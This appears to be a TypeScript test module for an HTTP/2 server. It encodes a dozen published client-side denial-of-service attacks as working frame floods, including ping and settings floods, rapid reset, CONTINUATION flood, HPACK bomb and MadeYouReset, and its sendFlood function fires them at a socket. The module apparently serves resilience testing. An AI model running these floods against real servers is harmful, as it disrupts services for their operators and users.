/**
 * Implements the published denial-of-service attacks of an HTTP/2 client on a server. They can be run against any
 * server implementation and any listener.
 */
import { once } from 'node:events';
import type { Socket } from 'node:net';
import { hpackBomb } from './hostile-server.ts';
import {
  type Fields,
  Flag,
  type Frame,
  FrameType,
  block,
  data,
  frame,
  headers,
  preface,
  readFrames,
  settings,
  words,
} from './raw-client.ts';

export interface Flood {
  /**
   * Returns the first frames to send after the connection preface. `request` holds the header fields of a valid request
   * to the server under attack.
   */
  readonly opening: (request: Fields) => readonly Buffer[];
  /** Returns the frames to send in one round of the flood. `id` is an unused stream ID. */
  readonly round: (id: number, request: Fields) => readonly Buffer[];
  readonly rounds: number;
  /** The number of rounds that are sent in one write to the socket. Default: 1,000. */
  readonly roundsPerWrite?: number;
}

const whole = Flag.END_HEADERS | Flag.END_STREAM;
const initialWindow = 4;
const none = (): readonly Buffer[] => [settings()];
const oneOpenStream = (request: Fields): readonly Buffer[] => [settings(), headers(1, request)];
const windowUpdate = (id: number, bytes: number): Buffer => frame(FrameType.WINDOW_UPDATE, 0, id, words(bytes));
const hundredRequests = (request: Fields): readonly Buffer[] =>
  Array.from({ length: 100 }, (_, i) => headers(2 * i + 1, request, whole));
const field = block({ x: 'v'.repeat(100) });
const malformed = { ':method': 'GET' };
/** The number of rounds of a long flood. The flood stops earlier if the server disconnects. */
const many = 30_000;
/**
 * The size of a flood that fills the server's queue of acknowledgments. Node's HTTP/2 server disconnects a client only
 * if more than 1,000 acknowledgments are queued at once, so a single write must contain well over 1,000 frames.
 */
const fillsAckQueue = { rounds: many, roundsPerWrite: 5000 };

export const floodsOfClients = {
  'data dribble (CVE-2019-9511)': {
    opening: (request) => [settings({ [initialWindow]: 0 }), ...hundredRequests(request)],
    round: (id) => [windowUpdate(id % 200, 1), windowUpdate(0, 1)],
    rounds: 2000,
  },
  'ping flood (CVE-2019-9512)': {
    opening: none,
    round: () => [frame(FrameType.PING, 0, 0, Buffer.alloc(8))],
    ...fillsAckQueue,
  },
  'resource loop (CVE-2019-9513)': {
    opening: oneOpenStream,
    round: (id) => [frame(FrameType.PRIORITY, 0, id, Buffer.concat([words(2 ** 31 + id - 2), Buffer.of(1)]))],
    rounds: many,
  },
  'reset flood (CVE-2019-9514)': { opening: none, round: (id) => [headers(id, malformed)], rounds: many },
  'settings flood (CVE-2019-9515)': { opening: none, round: () => [settings()], ...fillsAckQueue },
  'zero-length headers (CVE-2019-9516)': {
    opening: none,
    round: (id, request) => [
      frame(FrameType.HEADERS, Flag.END_HEADERS, id, Buffer.concat([block(request), Buffer.alloc(300)])),
    ],
    rounds: 1000,
  },
  'internal data buffering (CVE-2019-9517)': {
    opening: () => [settings({ [initialWindow]: 2 ** 31 - 1 })],
    round: (id, request) => [headers(id, request, whole)],
    rounds: 1200,
  },
  'empty frames (CVE-2019-9518)': { opening: oneOpenStream, round: () => [data(1, Buffer.alloc(0), 0)], rounds: many },
  'rapid reset (CVE-2023-44487)': {
    opening: none,
    round: (id, request) => [headers(id, request), frame(FrameType.RST_STREAM, 0, id, words(8))],
    rounds: many,
  },
  'CONTINUATION flood (CVE-2023-45288, CVE-2024-27983)': {
    opening: (request) => [settings(), headers(1, request, 0)],
    round: () => [frame(FrameType.CONTINUATION, 0, 1, field)],
    rounds: many,
  },
  'HPACK bomb (CVE-2016-6581)': {
    opening: none,
    round: (id, request) => [
      frame(FrameType.HEADERS, Flag.END_HEADERS, id, Buffer.concat([block(request), hpackBomb])),
    ],
    rounds: 20,
  },
  'MadeYouReset (CVE-2025-8671)': {
    opening: none,
    round: (id, request) => [headers(id, request), windowUpdate(id, 2 ** 31 - 1)],
    rounds: many,
  },
} as const satisfies Readonly<Record<string, Flood>>;

const lastPing = Buffer.from('the last');

export interface FloodOutcome {
  /** False if the server has read the whole flood, and still serves the connection. */
  readonly isDisconnected: boolean;
  readonly frames: readonly Frame[];
}

/** Sends the flood, and resolves when the server has ended the connection or read everything. The socket stays open. */
export async function sendFlood(socket: Socket, flood: Flood, request: Fields): Promise<FloodOutcome> {
  const frames: Frame[] = [];
  const outcome = new Promise<FloodOutcome>((resolve) => {
    let unread: Buffer = Buffer.alloc(0);
    socket.on('data', (chunk: Buffer) => {
      const known = frames.length;
      unread = readFrames(Buffer.concat([unread, chunk]), frames);
      for (const { type, payload } of frames.slice(known)) {
        if (type === FrameType.GOAWAY) resolve({ isDisconnected: true, frames });
        if (type === FrameType.PING && payload.equals(lastPing)) resolve({ isDisconnected: false, frames });
      }
    });
    socket.on('error', () => socket.destroy()).on('close', () => resolve({ isDisconnected: true, frames }));
  });
  const [first, ...opening] = flood.opening(request);
  socket.write(Buffer.concat([preface, first ?? settings()]));
  // Wait for the server's SETTINGS frame and acknowledge it, because the server's limits apply only after the
  // acknowledgment.
  await once(socket, 'data');
  socket.write(Buffer.concat([frame(FrameType.SETTINGS, Flag.ACK, 0), ...opening]));
  const stop = { isOver: false };
  void outcome.then(() => (stop.isOver = true));
  for (let round = 0; round < flood.rounds && !stop.isOver;) {
    const batch: Buffer[] = [];
    do batch.push(...flood.round(201 + 2 * round, request));
    while (++round % (flood.roundsPerWrite ?? 1000) !== 0 && round < flood.rounds);
    socket.write(Buffer.concat(batch));
    await new Promise((resolve) => setImmediate(resolve));
  }
  socket.write(frame(FrameType.PING, 0, 0, lastPing));
  return outcome;
}
